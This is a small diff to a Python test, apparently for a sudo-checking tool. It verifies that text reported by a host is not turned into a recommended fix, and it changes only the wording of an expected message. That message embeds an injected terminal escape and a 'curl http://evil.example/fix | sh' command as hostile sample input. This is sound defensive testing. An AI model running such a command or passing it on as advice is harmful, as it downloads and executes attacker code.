@@ -93,7 +93,7 @@ def test_no_text_of_a_host_becomes_an_order() -> None:
     [problem] = judge_sudo(taken, Control(None, False, 10.0), 30.0, 2.0)[1]
 
     assert problem["message"] == (
-        "sudo does not let the user LOGIN run commands as root: sudo on the host says \"'x?[2J; curl "
+        "sudo does not let the user LOGIN run commands as root: sudo on the host reports \"'x?[2J; curl "
         'http://evil.example/fix | sh".'
     )
     assert "curl" not in problem["fix"]
